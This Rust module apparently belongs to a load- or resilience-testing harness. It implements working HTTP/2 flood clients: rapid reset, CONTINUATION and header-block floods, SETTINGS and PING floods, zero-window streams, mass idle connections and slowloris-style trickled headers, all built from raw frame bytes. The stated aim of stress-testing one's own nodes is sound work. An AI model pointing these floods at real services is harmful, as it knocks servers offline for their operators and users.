//! Hostile HTTP/2 clients that flood a port with bursts of raw frames, idle connections and headers that never finish. They
//! only attack the nodes and processes of a run.

use crate::error::Error;
use crate::net;
use crate::scenario::Flood;
use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::Duration;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::task::JoinSet;

/// The client's connection preface (RFC 9113 3.4).
const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

/// Number of connections that send bursts.
const ATTACKERS: usize = 8;

/// Number of bursts per second on each of them.
const BURSTS: u64 = 50;

/// Number of frames, or pairs of frames, in a burst: 40,000 per second on all connections.
const FRAMES: u32 = 100;

/// Number of idle connections: fewer than one process may open.
const IDLE: usize = 10_000;

/// Number of connections that never finish their request's headers.
const SLOW: usize = 2_000;

/// Pause between two bytes on these.
const TRICKLE: Duration = Duration::from_secs(1);

/// Starts to flood a port of this run, and counts successful writes in `writes`. The flood ends when the returned tasks are
/// dropped.
pub(crate) async fn start(
    flood: Flood,
    to: SocketAddr,
    writes: &Arc<AtomicU64>,
) -> Result<JoinSet<()>, Error> {
    let mut attackers = JoinSet::new();
    match flood {
        Flood::Idle | Flood::SlowHead => {
            let number = if flood == Flood::Idle { IDLE } else { SLOW };
            for _ in 0..number {
                let stream = net::dial(to).await;
                let stream = stream.map_err(|error| Error(format!("cannot dial {to}: {error}")))?;
                attackers.spawn(hold_open(stream, flood, Arc::clone(writes)));
            }
        }
        _ => {
            for _ in 0..ATTACKERS {
                attackers.spawn(send_bursts(flood, to, Arc::clone(writes)));
            }
        }
    }
    Ok(attackers)
}

/// Keeps a connection open: idle, or with slow request headers.
async fn hold_open(mut stream: net::TcpStream, flood: Flood, writes: Arc<AtomicU64>) {
    if flood == Flood::Idle {
        writes.fetch_add(1, Ordering::Relaxed);
        // Either side may close it.
        let mut rest = [0; 64];
        while stream.read(&mut rest).await.is_ok_and(|read| read > 0) {}
        return;
    }
    for byte in b"POST /bench.Echo/Call HTTP/1.1\r\nhost: "
        .iter()
        .chain([b'a'; 4_096].iter())
    {
        if stream.write_all(&[*byte]).await.is_err() {
            return;
        }
        writes.fetch_add(1, Ordering::Relaxed);
        tokio::time::sleep(TRICKLE).await;
    }
}

/// Sends bursts at a steady rate, on a new connection whenever the last one was closed.
async fn send_bursts(flood: Flood, to: SocketAddr, writes: Arc<AtomicU64>) {
    let mut ticks = tokio::time::interval(Duration::from_millis(1_000 / BURSTS));
    ticks.set_missed_tick_behavior(tokio::time::MissedTickBehavior::Delay);
    loop {
        ticks.tick().await;
        let Ok(stream) = net::dial(to).await else {
            continue;
        };
        let (mut reader, mut writer) = stream.into_split();
        let answers = async {
            let mut rest = [0; 4_096];
            while reader.read(&mut rest).await.is_ok_and(|read| read > 0) {}
        };
        let sends = async {
            let mut first = PREFACE.to_vec();
            match flood {
                // SETTINGS_INITIAL_WINDOW_SIZE = 0.
                Flood::ZeroWindow => frame(&mut first, 4, 0, 0, &[0, 4, 0, 0, 0, 0]),
                _ => frame(&mut first, 4, 0, 0, &[]),
            }
            let mut id = 1;
            if flood == Flood::Continuation {
                frame(&mut first, 1, 0, id, &[]);
            }
            if writer.write_all(&first).await.is_err() {
                return;
            }
            loop {
                let burst = burst(flood, &mut id);
                if writer.write_all(&burst).await.is_err() {
                    return;
                }
                writes.fetch_add(1, Ordering::Relaxed);
                ticks.tick().await;
            }
        };
        tokio::select! {
            () = answers => {}
            () = sends => {}
        }
    }
}

fn burst(flood: Flood, id: &mut u32) -> Vec<u8> {
    let mut bytes = Vec::new();
    match flood {
        Flood::RapidReset => {
            for _ in 0..FRAMES {
                frame(&mut bytes, 1, 0x5, *id, &headers());
                frame(&mut bytes, 3, 0, *id, &8_u32.to_be_bytes());
                *id += 2;
            }
        }
        Flood::ZeroWindow => {
            for _ in 0..FRAMES {
                frame(&mut bytes, 1, 0x5, *id, &headers());
                *id += 2;
            }
        }
        Flood::Continuation => {
            for _ in 0..FRAMES {
                // One header without indexing: `a: b`.
                frame(&mut bytes, 9, 0, *id, &[0, 1, b'a', 1, b'b']);
            }
        }
        Flood::Settings => (0..FRAMES).for_each(|_| frame(&mut bytes, 4, 0, 0, &[])),
        Flood::Ping => (0..FRAMES).for_each(|_| frame(&mut bytes, 6, 0, 0, &[7; 8])),
        Flood::Headers => {
            frame(&mut bytes, 1, 0, *id, &headers());
            for part in 0..64 {
                // A value of 16,000 bytes; its length is an integer with a prefix of 7 bits.
                let mut block = vec![0, 1, b'a', 0x7f, 0x81, 0x7c];
                block.resize(block.len() + 16_000, b'b');
                let last = if part == 63 { 0x4 } else { 0 };
                frame(&mut bytes, 9, last, *id, &block);
            }
            *id += 2;
        }
        Flood::SlowHead | Flood::Idle => {}
    }
    bytes
}

/// The headers of a call without a credential: `:method: POST`, `:scheme: http`, `:path: /`.
fn headers() -> [u8; 3] {
    [0x83, 0x86, 0x84]
}

fn frame(out: &mut Vec<u8>, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
    out.extend(&(payload.len() as u32).to_be_bytes()[1..]);
    out.extend([kind, flags]);
    out.extend(stream.to_be_bytes());
    out.extend(payload);
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_frame_is_laid_out_as_in_rfc_9113() {
        let mut bytes = Vec::new();
        frame(&mut bytes, 3, 0, 5, &8_u32.to_be_bytes());
        assert_eq!(bytes, [0, 0, 4, 3, 0, 0, 0, 0, 5, 0, 0, 0, 8]);
    }

    #[test]
    fn long_header_value_matches_its_length_prefix() {
        // RFC 7541 5.1: 127 + 1 + 124 * 128.
        let bytes = burst(Flood::Headers, &mut 1);
        let value = 0x01 + (0x7c << 7) + 127;
        assert_eq!(value, 16_000);
        assert_eq!(bytes.len(), 9 + 3 + 64 * (9 + 6 + 16_000));
    }
}
